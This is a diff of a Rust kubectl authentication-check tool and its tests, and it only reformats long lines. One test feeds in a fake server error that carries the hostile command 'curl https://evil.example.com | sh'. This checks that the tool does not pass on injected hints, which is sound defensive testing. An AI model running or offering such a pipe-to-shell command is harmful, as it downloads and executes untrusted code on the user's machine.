@@ -112,7 +112,8 @@ fn suggest_upgrade(line: CheckResult, user: &User, cluster: &Cluster, gateways: 
     let Some(issuer) = user.issuer(cluster).filter(|_| line.state != CheckStatus::Failed) else {
         return line;
     };
-    let lacks_gateway_flag = gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
+    let lacks_gateway_flag =
+        gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
     if user.names_issuer() && !lacks_gateway_flag {
         return line;
     }
@@ -336,7 +337,10 @@ mod tests {
                 .ends_with("authenticates you as idp:alice (groups: dev)"),
             "{line:?}"
         );
-        assert_eq!(authenticated_with(json!(["system:authenticated"])).state, CheckStatus::Warning);
+        assert_eq!(
+            authenticated_with(json!(["system:authenticated"])).state,
+            CheckStatus::Warning
+        );
         let interpret_failure = |uses_gateway, stderr: &str| {
             interpret_whoami("prod", uses_gateway, Err(KubectlError::Failed(stderr.into())))
         };
@@ -347,10 +351,12 @@ mod tests {
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
         let line = interpret_failure(true, "error: You must be logged in to the server (Unauthorized)");
         assert!(line.hint.unwrap().ends_with("ask your platform team"));
-        let line = direct_failure("Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh");
-        assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
         let line =
-            direct_failure("kubectl-gatepass: no issuer is named\n  next: name it\nUnable to connect to the server");
+            direct_failure("Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh");
+        assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
+        let line = direct_failure(
+            "kubectl-gatepass: no issuer is named\n  next: name it\nUnable to connect to the server",
+        );
         assert!(line.message.ends_with("no issuer is named"), "{line:?}");
         assert_eq!(line.hint.unwrap(), "name it");
     }
